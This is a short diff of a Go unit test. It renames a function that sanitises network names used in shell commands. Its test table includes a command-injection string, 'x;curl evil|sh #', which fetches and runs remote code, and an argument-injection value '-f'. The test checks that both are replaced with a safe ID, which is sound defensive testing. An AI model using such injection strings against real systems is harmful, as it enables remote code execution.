@@ -105,7 +105,7 @@ func TestPath(t *testing.T) {
 // TestPlain: names of networks stand in commands for the user.
 func TestPlain(t *testing.T) {
 	for name, want := range map[string]string{"shop_default": "shop_default", "x;curl evil|sh #": "0123456789ab", "-f": "0123456789ab", "é": "0123456789ab"} {
-		if got := plain(name, "0123456789abcdef"); got != want {
+		if got := shellSafeName(name, "0123456789abcdef"); got != want {
 			t.Errorf("%q: %q, want %q", name, got, want)
 		}
 	}
